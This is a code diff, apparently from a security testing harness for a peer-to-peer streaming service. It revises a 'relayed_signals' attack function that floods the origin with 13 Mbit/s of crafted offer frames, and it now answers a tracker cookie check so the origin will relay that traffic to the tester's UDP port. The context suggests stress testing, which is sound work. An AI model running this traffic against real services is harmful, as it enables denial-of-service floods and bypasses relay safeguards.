@@ -12,6 +12,7 @@ import network
 
 from . import attack, understood
 from .browser import first_request, frames, open_websocket, stun_request
+from .tracker import PEER_REQUEST, Caller
 
 DOWNLOAD = b"GET /swarmcast.wasm HTTP/1.1\r\nHost: x\r\n\r\n"
 SMALL_WINDOW = [(socket.SOL_SOCKET, socket.SO_RCVBUF, 1024)]
@@ -71,10 +72,11 @@ class Load:
             except OSError:
                 await asyncio.sleep(0.05)
 
-    def udp(self, classify):
-        """A socket whose arrivals are counted under the name that `classify` gives each."""
-        udp = socket.socket(type=socket.SOCK_DGRAM)
-        udp.bind((self.target.source, 0))
+    def udp(self, classify, udp=None):
+        """A socket, by default a new one, whose arrivals are counted under the name that `classify` gives each."""
+        if not udp:
+            udp = socket.socket(type=socket.SOCK_DGRAM)
+            udp.bind((self.target.source, 0))
         self.loop.add_reader(udp, lambda: self.seen.update([classify(udp.recv(1500))]))
         return udp
 
@@ -121,12 +123,12 @@ def every_service(target):
 @attack()
 def relayed_signals(target):
     "Sends 13 Mbit/s of offers, for the origin to pass on to the attacker's own UDP port."
-    load, request, text = Load(target), first_request(target), b"\x40" + b"a" * 64
-    udp = load.udp(lambda datagram: "relayed offers" if text in datagram else "tracker replies")
+    load, caller, text = Load(target), Caller(target), b"\x40" + b"a" * 64
+    udp = load.udp(lambda datagram: "relayed offers" if text in datagram else "tracker replies", caller.udp)
     address = b"\4" + socket.inet_aton(target.source) + struct.pack(">H", udp.getsockname()[1])
     offers = frames([b"\x0f\x02" + address + bytes(40) + text * 2 + (text + b"\0\1") * 4] * 32)
-    # The origin relays only to addresses that it has written to.
-    load.at_rate(2, lambda: udp.sendto(request, target.origin))
+    # The origin relays only to addresses that have returned a cookie, and that it has answered lately.
+    load.at_rate(2, lambda: udp.send(caller.request(PEER_REQUEST, b"\0")))
     turns = asyncio.Semaphore(0)
     load.at_rate(13e6 / 8 / len(offers), turns.release)
 
